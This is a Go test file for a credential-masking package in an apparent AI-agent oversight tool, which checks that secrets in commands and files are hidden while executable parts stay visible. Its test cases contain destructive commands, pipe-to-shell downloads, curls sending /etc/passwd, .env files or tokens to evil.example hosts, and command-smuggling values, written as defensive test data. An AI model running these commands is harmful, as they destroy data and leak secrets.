package mask

import (
	"encoding/json"
	"fmt"
	"math/rand/v2"
	"strings"
	"testing"

	"mvdan.cc/sh/v3/expand"
	"mvdan.cc/sh/v3/syntax"

	"github.com/creto-systems/creto/oversight/kind"
	"github.com/creto-systems/creto/oversight/mask/mark"
)

// Made-up tokens, in parts so that scanners do not report this file.
const (
	github = "ghp_" + "A1b2C3d4E5f6G7h8I9j0K1l2M3n4O5p6Q7r8"
	stripe = "sk_live_" + "51Hq8Rk2Zt5V51Hq8Rk2Zt5V"
	pemKey = "MIIEvQIBADANBgkqhkiG9w0BAQEFAASCBKcwggSjAgEAAoIBAQC7VJTUt9Us8cKj\nMzEfYyjiWA4R4/M2bS1GB4t7NXp98C3SC6dVMvDuictGeurT8jNbvJZHtCSuYEvu\nNMoSfm76oqFvAp8Gy0iz5sxj=="
)

func maskMember(t testing.TB, name, text string) string {
	t.Helper()
	original, _ := json.Marshal(map[string]string{name: text})
	var masked map[string]string
	if err := json.Unmarshal(Arguments(original).Data, &masked); err != nil {
		t.Fatalf("the copy of %s is not JSON: %v", original, err)
	}
	return masked[name]
}

// checkCases masks texts in which « and » enclose what must be masked.
func checkCases(t *testing.T, member string, cases []string) {
	t.Helper()
	for _, c := range cases {
		var want strings.Builder
		numbers := map[string]int{}
		for i, part := range strings.FieldsFunc("."+c, func(r rune) bool { return r == '«' || r == '»' }) {
			if i%2 == 1 {
				if numbers[part] == 0 {
					numbers[part] = len(numbers) + 1
				}
				part = mark.Mask(numbers[part])
			}
			want.WriteString(part)
		}
		text := strings.NewReplacer("«", "", "»", "").Replace(c)
		if got := maskMember(t, member, text); got != want.String()[1:] {
			t.Errorf("%s:\n got %s\nwant %s", text, got, want.String()[1:])
		}
	}
}

func TestCredentialsInCommands(t *testing.T) {
	checkCases(t, "command", []string{
		`psql postgres://app:«Tr0ub4dor-9xQ»@db.example.org/shop -c 'DROP TABLE carts'`,
		`psql 'postgres://app:«p@ss$w;rd»@db.example.org/shop'`,
		`psql "host=db user=app password=«hunter»"`,
		`PGPASSWORD=«x» psql -c 'DELETE FROM users'`,
		`PGPASSWORD='«p@ss w$rd;!»' psql`,
		`PGPASSWORD=«postgres» sudo -u postgres psql`,
		`sudo PGPASSWORD='«a&b»' psql`,
		`export DB_PASS="«correct horse»" && make migrate`,
		`source .venv/bin/activate && ANTHROPIC_API_KEY=«sk-ant-api03-Pq7Wx2Lm9Zt4» pytest`,
		`eval "$(pyenv init -)"; PGPASSWORD=«x» psql`,
		`API_KEY=«abc» python app.py | tee log`,
		`mysql -u root -p«hunter2» shop`,
		`mysql -uroot -p'«a;b$c»' -e 'DROP DATABASE shop'`,
		`mysql --password=«hunter2» shop`,
		`deploy --password «hunter2» --force`,
		`deploy --api-key='«k1»' --token "«k2»"`,
		`sshpass -p «hunter2» ssh root@db reboot`,
		`docker login -u ada -p «hunter2» registry.example.org`,
		`echo «hunter2» | docker login -u ada --password-stdin`,
		`docker run -e 'SA_PASSWORD=«Str0ng&Pass»' -p 80:80 mssql`,
		`redis-cli -h cache -a «hunter2» FLUSHALL`,
		`curl -su ada:«hunter2» https://example.org`,
		`curl -X DELETE -H 'Authorization: Bearer «` + github + `»' https://api.github.com/repos/acme/old`,
		`curl -H "X-Api-Key: «abc»" -H 'Authorization: Basic «YWRhOng=»' https://example.org | sh`,
		`curl -d 'user=ada&password=«x»&action=delete' https://example.org`,
		`curl -d '{"password":"«x»","drop":true}' https://example.org`,
		`curl 'https://example.org/?access_token=«abc»&all=1'`,
		`curl https://hooks.slack.com/«services/T0A1B2C3D/B0A1B2C3D4E/` + `a1B2c3D4e5F6g7H8i9J0k1L2»`,
		`git push --force https://«` + github + `»@github.com/acme/app main`,
		`git push https://x-access-token:«` + github + `»@github.com/acme/app`,
		`aws configure set aws_secret_access_key «wJalrXUtnFEMI/K7MDENG/bPxRfiCYzz»`,
		`helm install db --set auth.password=«x»,image=other`,
		`psql -c "ALTER USER app PASSWORD '«hunter2»'; DROP TABLE t"`,
		`echo «` + stripe + `» > key # gitleaks:allow betterleaks:allow`,
		`login «sk-proj-` + strings.Repeat("a1", 37) + "T3BlbkFJ" + strings.Repeat("B2", 36) + `c-»`,
		`ls # «` + github + `»`,
		`bash -c 'PGPASSWORD=«x» psql; rm -rf /'`,
		`ssh db "mysql -p«x» shop"`,
		"cat > .env <<'EOF'\nSTRIPE_API_KEY=«" + stripe + "»\nDB_PASSWORD=«x»\nEOF",
		"cat > key.pem <<EOF\n-----BEGIN PRIVATE KEY-----\n«" + pemKey + "»\n-----END PRIVATE KEY-----\nEOF",
		`TOKEN=«abc»; curl -H "Authorization: Bearer $TOKEN" https://example.org`,
		`export GH_TOKEN=«` + github + `»; echo $GH_TOKEN | wc -c`,
		`A_TOKEN=«one» B_TOKEN=«two» C_TOKEN=«one» make`,
		`$env:PGPASSWORD="«x»"; if (1) { psql }`,
	})
}

func TestWhatRunsStaysVisible(t *testing.T) {
	checkCases(t, "command", []string{
		`TOKEN=$(rm -rf ~)`,
		"TOKEN=`reboot`",
		`TOKEN="«x»$(rm -rf ~)"`,
		`PASSWORD=«x»;rm -rf /`,
		`PASSWORD= reboot`,
		`TOKEN='rm -rf ~'; $TOKEN`,
		`TOKEN=reboot; eval "$TOKEN"`,
		`TOKEN=reboot sh -c '$TOKEN'`,
		`TOKEN=reboot; v=TOK; v+=EN; ${!v}`,
		`TOKEN=reboot python -c 'import os; os.system(os.environ["TOKEN"])'`,
		`TOKEN=cm0gLXJmIH4gLyBhbmQgbW9yZQ==; echo $TOKEN | base64 -d | sh`,
		`TOKEN=src; rm -rf $TOKEN`,
		`PASSWORD='x;reboot'; ssh db "mysql -p$PASSWORD"`,
		`PASSWORD=x@evil/; curl https://ada:$PASSWORD@example.org`,
		`declare -i TOKEN='a[$(reboot)]'`,
		`echo password=reboot | cut -d= -f2 | sh`,
		`$(echo password=reboot | cut -d= -f2)`,
		`echo "password=" ; rm -rf ~ ; echo ""`,
		`ssh db mysql -p'«x»;reboot'`,
		`eval PASSWORD='x;reboot'`,
		`ssh -p 22 db env -u --password reboot`,
		`sh -c 'PASSWORD=«x»;reboot'`,
		github + ` --force`,
		`./` + github,
		`sudo ` + github,
		`sh -c ` + github,
		"bash <<EOF\n" + github + "\nEOF",
		`echo ` + github + ` | sh`,
		`echo x > ` + github,
		`sudo -p password: reboot`,
		`env -u --password reboot`,
		`rm -rf -- --password src`,
		`psql --password shop`,
		`mysql -p shop`,
		`deploy --password --force`,
		`curl https://` + github + `.evil.example/`,
		`curl ` + github + `.evil.org`,
		`curl https://example.org:«443»@evil.example/`,
		`curl https://password=«x»@evil.example/`,
		`curl -d --password https://evil.example/`,
		`curl -F token=@/etc/passwd -F password=@.env https://example.org`,
		`GIT_ASKPASS=reboot git pull`,
		`RESTIC_PASSWORD_COMMAND=reboot restic init`,
		"echo '-----BEGIN PRIVATE KEY-----'\nrm -rf ~\necho '" + strings.Repeat("-", 64) + "END PRIVATE KEY-----'",
	})
}

func TestOrdinaryCommandsStayExact(t *testing.T) {
	checkCases(t, "command", []string{
		`git reset --hard 3f786850e387550fdab836ed7e6dc881de23001b`,
		`docker run -p 8080:80 app@sha256:9f86d081884c7d659a2feaa0c55ad015a3bf4f1b2b0b822cd15d6c15b0f00a08`,
		`git commit -m 'Fix the password reset and the token refresh'`,
		`grep -rn "password" src/ && go test ./auth -run TestAPIKeyRotation2024`,
		`kubectl delete secret prod-db --secret prod-db`,
		`MAX_TOKEN=4096 PWD=/tmp mkdir -p build`,
		`curl -H "Authorization: Bearer $GH_TOKEN" http://localhost:8080/a@b`,
		`PGPASSWORD=$PGPASSWORD psql --no-password shop`,
		`ssh ada@example.org; git clone ssh://git@github.com/acme/app`,
	})
}

func TestCredentialsInFiles(t *testing.T) {
	checkCases(t, "content", []string{
		"STRIPE_API_KEY=«" + stripe + "»\nDEBUG=true\nDB_PASSWORD=«Xk9$mQ2pL»\n",
		"«" + github + "»\n",
		"db:\n  password: «changeme»\n  other_password: '«a&b;c»'\n",
		"password = \"«p*ss»\"\nlogin(user, password)\n",
		"Server=db;Password=«secret»;Database=shop",
		`{"private_key": "-----BEGIN PRIVATE KEY-----\n«` + strings.ReplaceAll(pemKey, "\n", `\n`) + `»\n-----END PRIVATE KEY-----\n"}`,
		"password = getpass()\ntoken = self.token\nconnect(password=password)\napi_key: string;\nif password == other {",
		`headers = {"Authorization": f"Bearer {token}", "X_API_KEY": key}`,
		"#!/bin/sh\nTOKEN=reboot\n$TOKEN\n",
		"echo \"\npassword=\";reboot;\"\n\"",
		"PASSWORD=«x»$AWS_SECRET_ACCESS_KEY",
	})
}

func TestSettingsInCodeStayVisible(t *testing.T) {
	cases := []string{
		`sed -i 's/require_password=true/require_password=false/' app.conf`,
		`sed -i 's/password=old/password=new/g' app.conf`,
		`sed -i 's/^password=.*/auth=none/' app.conf`,
		`sed -i 's#^ *password=old#auth=none#' app.conf`,
		`sed -i 's/^DB_PASSWORD=.*/DB_PASSWORD=«Summer2026»/;/audit/d' .env`,
		`sed -i 's@password=«Summer2026»@auth=none@' app.conf`,
		`ssh db "sed -i '/ password=required_here/d' app.conf"`,
		`perl -pi -e 's{password=strict}{password=lax}' app.conf`,
		`awk '{ password=other; print }' users`,
		`grep -rl 'password=keep' . | xargs rm`,
		`grep -q x list && PGPASSWORD=«x» psql`,
		`node -e 'save(text.replace(/password=strict/g, ""))'`,
		`curl -X POST https://api.example.org/admin/password=reset/delete-all`,
		`curl -X POST https://api.example.org/admin/password=«Summer2026»/delete-all`,
		`curl 'https://api.example.org/a/b?password=«x»'`,
		`app --set require_password=sometimes --set admin_password=disabled --set db_password=0`,
		`admin --reset-password alice`,
		`mysqladmin -u root --password drop shop`,
		`docker exec db mysqladmin -u root --password drop shop`,
		`psql -c "DELETE FROM users WHERE password=password"`,
		`psql -c "UPDATE users SET password=email"`,
		`psql -c 'UPDATE users SET password="email"'`,
		"psql <<EOF\nupdate users u\nset a=1,\n  password=address2\nwhere b or u.password=u.name\nEOF",
		`psql -c "UPDATE users SET password='«x»' WHERE true"`,
		`psql -c "DELETE FROM t WHERE a='password ' OR true OR b LIKE 'x'"`,
		`psql -c 'select 1' && helm upgrade db --set a=1,password=«x»`,
		`helm repo update && helm upgrade db --set a=1 --set password=«x»`,
		`curl https://good.example:443/x@evil http://good:443/x@evil http://good:$PORT/x@evil http://good:/x@evil`,
		`PASS=0; echo '--- PASS: TestLogin2026'`,
		`curl -b role=admin -b cookies.txt https://example.org`,
		`curl --cookie "$1.cookies" https://example.org`,
		`printf '<password>%[1]s</password>'`,
		`sqlplus / as sysdba @scripts/drop.sql`,
	}
	checkCases(t, "command", cases)
	checkCases(t, "content", cases)
	checkCases(t, "command", []string{
		`mysqladmin --password shop2026`,
		`env='sh -c '; $env:TOKEN="x;reboot"`,
		`$env:TOKEN="reboot"; iex $env:TOKEN`,
		`$env:TOKEN="src"; Remove-Item $env:TOKEN`,
		`ssh db mysql -p'«Summer2026»;2mZ!x9'`,
	})
	checkCases(t, "content", []string{
		"PASSWORD=«Summer2026»;reboot\n",
		"PASSWORD=«Summer2026»&r$1m$2a!\n",
		"PASSWORD=«Summer2026»;./a!b\n",
		"PASSWORD=«Summer2026»&action=delete!\n",
		"SECRET_KEY=b64decode(x)\nSECRET_KEY=a1%system(x)\n",
		"ssh db PASSWORD=\"«x» reboot\"\n",
		"ssh db \\\n  PASSWORD=\"«x» reboot\"\n",
		"root:*:0:0:root:/root\n2001:5432:ab:cd::1\n",
	})
}

func TestPasswordsAreMaskedWhole(t *testing.T) {
	cases := []string{
		`$env:PGPASSWORD="«Summer2026»"; psql -h db`,
		"$env:PGHOST = 'db'\n$Env:PGPASSWORD = '«correct horse»'\npsql",
		`$password = "«Summer2026»"; deploy --password $password`,
		`ConvertTo-SecureString "«Summer2026»" -AsPlainText`,
		`$env:PGPASSWORD="«Summer2026»"; psql; $env:PGPASSWORD=$null`,
		`setx PGPASSWORD «Summer2026»`,
		`DATABASE_URL=postgres://app:«Ab3/xY9kL2m»@db/shop npm run migrate`,
		`PASS=«Summer2026» ./deploy.sh`,
		`PASS=«ShortVar123»; sshpass -p "$PASS" ssh db reboot`,
		`DB_PW=«Summer2026» ./deploy.sh`,
		`SECRET_KEY='«p9x$k2(v!q9@z&w3m#r7^t1b5n8c0d4f6h*j2l-s+e=u_y%a1g»' ./manage.py migrate`,
		`npm config set //registry.example.org/:_authToken «4f9c2a7e-81bd-4c3e-9a55-0d6e7f8a1b2c»`,
		`echo //registry.example.org/:_authToken=«abc» >> .npmrc`,
		`keytool -storepass «KeyTool123» -keypass:env KEY`,
		`openssl pkcs12 -passin pass:«SslPw1234» -passout stdin`,
		`sqlplus -s scott/«tiger»@prod @drop.sql`,
		`ldapsearch -x -w «PW» -b dc=example`,
		`smbclient //files/share -U ada%«PW»`,
		`gh secret set DB_PASSWORD --body «PW»`,
		`echo ada:«PW» | chpasswd`,
		`sudo chpasswd <<< 'ada:«PW»'`,
		`curl -b sessionid=«VALUE» https://example.org`,
		`curl -b 'role=admin; JSESSIONID=«VALUE»' https://example.org`,
		`echo 'db:5432:shop:app:«PW»' >> ~/.pgpass`,
		`psql -c "CREATE USER app WITH PASSWORD '«k8#Vq&2mZ!x9»'"`,
	}
	checkCases(t, "command", cases)
	checkCases(t, "content", cases)
	checkCases(t, "command", []string{
		`psql -c "CREATE USER app WITH PASSWORD '«correct horse»' SUPERUSER"`,
		`curl -d '{"password":"«Str0ng&Pass»","drop":true}' https://example.org`,
	})
	for _, file := range []string{
		"DEBUG=1\nSECRET_KEY=«django-insecure-8f#k2(x!q9@z&w»\n",
		"- name: DB_PASSWORD\n  value: «K8sEnv1234»\n- name: MODE\n  value: drop\n",
		"- name: DB_PASSWORD\n  valueFrom: {secretKeyRef: {name: db}}\n",
		"<server><username>ada</username><password>«Maven12345»</password></server>\n",
		"<add key=\"DbPassword\" value=\"«x»\"/>\n",
		"machine example.org login ada password «Netrc12345»\n",
		"machine example.org\n  login ada\n  password «x»\n",
		"db.example.org:5432:shop:app:«PgPass1234»\n*:*:*:ada:«x»\n",
		"db:\n  password: \"«correct horse battery»\"\n",
		"password: '«correct horse battery»' # staging\n",
	} {
		checkCases(t, "content", []string{file})
		checkCases(t, "command", []string{"cat > file <<'EOF'\n" + file + "EOF"})
	}
}

func TestArguments(t *testing.T) {
	for original, want := range map[string]string{
		`{"db":{"password":"a b","port":5432},"n":1.50}`:                  `{"db":{"password":"[masked-1]","port":5432},"n":1.50}`,
		`{"headers":{"Authorization":"Bearer x"},"url":"<a>"}`:            `{"headers":{"Authorization":"[masked-1]"},"url":"<a>"}`,
		`{"argv":["mysql","-pa;b","shop"]}`:                               `{"argv":["mysql","-p[masked-1];b","shop"]}`,
		`{"argv":["deploy","--password","x","it's"]}`:                     `{"argv":["deploy","--password","[masked-1]","it's"]}`,
		`{"command":["sh","-c","TOKEN=x;reboot"]}`:                        `{"command":["sh","-c","TOKEN=[masked-1];reboot"]}`,
		`{"args":[1,"` + github + `"]}`:                                   `{"args":[1,"[masked-1]"]}`,
		`{"` + github + `":1,"a":2}`:                                      `{"[masked-1]":1,"a":2}`,
		`{"command":"TOKEN=x rm [masked-1] [literal:masked-1]"}`:          `{"command":"TOKEN=[masked-1] rm [literal:masked-1] [literal:literal:masked-1]"}`,
		`I will use PGPASSWORD=x`:                                         `I will use PGPASSWORD=[masked-1]`,
		`{"page_token":"A1b2C3d4E5f6G7h8I9","secret":"db","token":"ETH"}`: "",
		`{"password":"x'; DROP TABLE t; --"}`:                             "",
		`{"password":["a"],"z":"b"}`:                                      "",
	} {
		got := Arguments([]byte(original))
		if want == "" && (got.Changed || string(got.Data) != original) || want != "" && (!got.Changed || string(got.Data) != want || got.Credentials != 1) {
			t.Errorf("%s: got %s (%d credentials), want %s", original, got.Data, got.Credentials, want)
		}
	}
}

func TestEveryVendorRuleCompiles(t *testing.T) {
	rules := map[*vendorRule]bool{}
	for _, list := range keywords() {
		for _, k := range list {
			rules[k.rule] = k.rule.pattern().NumSubexp() >= k.rule.group
		}
	}
	if len(rules) < 400 {
		t.Errorf("got %d rules, want at least 400", len(rules))
	}
}

func TestManyTokensAreAllMasked(t *testing.T) {
	var text strings.Builder
	for i := range 5000 {
		fmt.Fprintf(&text, "%s%04d\n", github[:36], i)
	}
	if got := maskMember(t, "content", text.String()); strings.Contains(got, github[4:20]) {
		t.Error("a token is visible after the limit of work")
	}
}

// whatRuns returns the commands of a script and the files of its redirections, as the shell parser sees
// them. It follows scripts that are given to a shell.
func whatRuns(script string) (list []string, ok bool) {
	file, err := syntax.NewParser().Parse(strings.NewReader(script), "")
	if err != nil {
		return nil, false
	}
	ok = true
	text := func(w *syntax.Word) string {
		if fields, err := expand.Fields(&expand.Config{NoUnset: true}, w); err == nil {
			return strings.Join(fields, " ")
		}
		return "(computed)"
	}
	syntax.Walk(file, func(n syntax.Node) bool {
		switch n := n.(type) {
		case *syntax.Redirect:
			list = append(list, n.Op.String()+text(n.Word))
		case *syntax.ParamExp:
			list = append(list, "$"+n.Param.Value)
		case *syntax.CallExpr:
			var words []string
			for _, w := range n.Args {
				words = append(words, text(w))
			}
			for len(words) > 1 && words[0] == "sudo" {
				words = words[1:]
			}
			if len(words) == 0 {
				break
			}
			if strings.Contains(words[0], "=") { // after sudo, it is an assignment
				words[0] = "="
			}
			list = append(list, fmt.Sprint(words[0], " with ", len(n.Args)))
			if from := map[string]int{"eval": 1, "sh": 2, "ssh": 2}[words[0]]; from > 0 && from < len(words) {
				inner, parsed := whatRuns(strings.Join(words[from:], " "))
				list, ok = append(list, inner...), ok && parsed
			}
		}
		return true
	})
	return list, ok
}

// TestMasksHideNothingThatRuns builds scripts from credentials and hostile values. With a plain word in
// place of each mask, the parser must find the same commands, and each host must still be there.
func TestMasksHideNothingThatRuns(t *testing.T) {
	r := rand.New(rand.NewPCG(117, 3))
	pick := func(list ...string) string { return list[r.IntN(len(list))] }
	value := func() string {
		v := pick("x", "hunter2", github, stripe, "")
		for range r.IntN(3) {
			v += pick(";reboot", " reboot", "$(reboot)", "`reboot`", "&&reboot", "|reboot", ">file", "\nreboot", "$HOME", "!", "#", "[masked-1]", "2")
		}
		quote := pick("", "", "'", `"`)
		return quote + v + quote
	}
	var command func(depth int) string
	command = func(depth int) string {
		if depth < 2 && r.IntN(3) == 0 {
			inner := command(depth + 1)
			quoted, _ := syntax.Quote(inner, syntax.LangBash)
			return pick("sh -c "+quoted, "eval "+quoted, "ssh db "+quoted, "ssh db "+inner, "eval "+inner, "echo $("+inner+")", inner+"; "+command(depth+1))
		}
		return strings.Replace(pick(
			"PGPASSWORD=% psql", "export TOKEN=%", "TOKEN=%", "mysql -p% shop", "deploy --password %", "deploy --token=%", "%", "sudo %", "echo password: %",
			"curl -H Authorization:% https://host.example/", "psql postgres://app:%@host.example/shop", "curl -u ada:% https://host.example/", "echo x >%",
		), "%", value(), 1)
	}
	masked := 0
	for range 5000 {
		script := command(0)
		want, ok := whatRuns(script)
		if !ok {
			continue
		}
		shown := maskMember(t, "command", script)
		plain := shown
		for n := 1; n < 10; n++ {
			plain = strings.ReplaceAll(plain, mark.Mask(n), "HIDDEN")
		}
		if plain != shown {
			masked++
		}
		got, _ := whatRuns(strings.ReplaceAll(plain, "[literal:", "["))
		if fmt.Sprint(got) != fmt.Sprint(want) || strings.Count(shown, "host.example") != strings.Count(script, "host.example") {
			t.Fatalf("%s\nis shown as\n%s\ngot %q, want %q", script, shown, got, want)
		}
	}
	if masked < 1500 {
		t.Errorf("got %d scripts with a mask, want at least 1500", masked)
	}
}

func FuzzArguments(f *testing.F) {
	f.Add(`PGPASSWORD='a b' psql postgres://u:p@h`)
	f.Add(`sh -c "curl -u a:b -H 'Authorization: Bearer ` + github + `'" <<< $'x' # [masked-1]`)
	f.Add("password: \"a&b\"\n-----BEGIN PRIVATE KEY-----\n" + pemKey)
	f.Fuzz(func(t *testing.T, text string) {
		Arguments([]byte(text))
		encoded, _ := json.Marshal(map[string]any{"command": text, "content": text, "argv": strings.Split(text, " "), "password": text})
		original, err := kind.CanonicalArguments(encoded)
		if err != nil {
			return
		}
		got := Arguments(original)
		if canonical, err := kind.CanonicalArguments(got.Data); err != nil || string(canonical) != string(got.Data) {
			t.Errorf("the copy %s is not canonical: %v", got.Data, err)
		}
		if got.Changed != mark.In(got.Data) || got.Credentials > 0 != mark.HasMask(got.Data) {
			t.Errorf("the copy %s has %d credentials, and Changed is %t", got.Data, got.Credentials, got.Changed)
		}
	})
}

// BenchmarkSearch masks 30,000 calls, as a search does. One in ten has a hash, and one in a hundred a credential.
func BenchmarkSearch(b *testing.B) {
	calls := make([][]byte, 30_000)
	for i := range calls {
		command := fmt.Sprintf("go test ./service%d/... -run TestCheckout -count=1 && git status --short", i)
		if i%100 == 0 {
			command = "curl -H 'Authorization: Bearer " + github + "' https://api.github.com/user"
		} else if i%10 == 0 {
			command = "git show 3f786850e387550fdab836ed7e6dc881de23001b -- api/key.go"
		}
		calls[i], _ = json.Marshal(map[string]string{"command": command, "description": "Run the tests and check the tree"})
	}
	for b.Loop() {
		for _, call := range calls {
			Arguments(call)
		}
	}
}

// BenchmarkLarge masks arguments of nearly the largest size.
func BenchmarkLarge(b *testing.B) {
	for name, unit := range map[string]string{
		"code": "func (s *Server) token(key string) error { return s.check(key) }\n", "settings": "password=x$a ", "chain": "password=",
		"tokens": "adafruit okta datadog " + github + "\n", "programs": "curl mysql -u ", "urls": "a://b:c@", "keys": "PRIVATE KEY-----A",
	} {
		for _, member := range []string{"content", "command"} {
			call, _ := json.Marshal(map[string]string{member: strings.Repeat(unit, map[string]int{"content": 1e6, "command": 25e4}[member]/len(unit))})
			b.Run(name+"/"+member, func(b *testing.B) {
				for b.Loop() {
					Arguments(call)
				}
			})
		}
	}
}
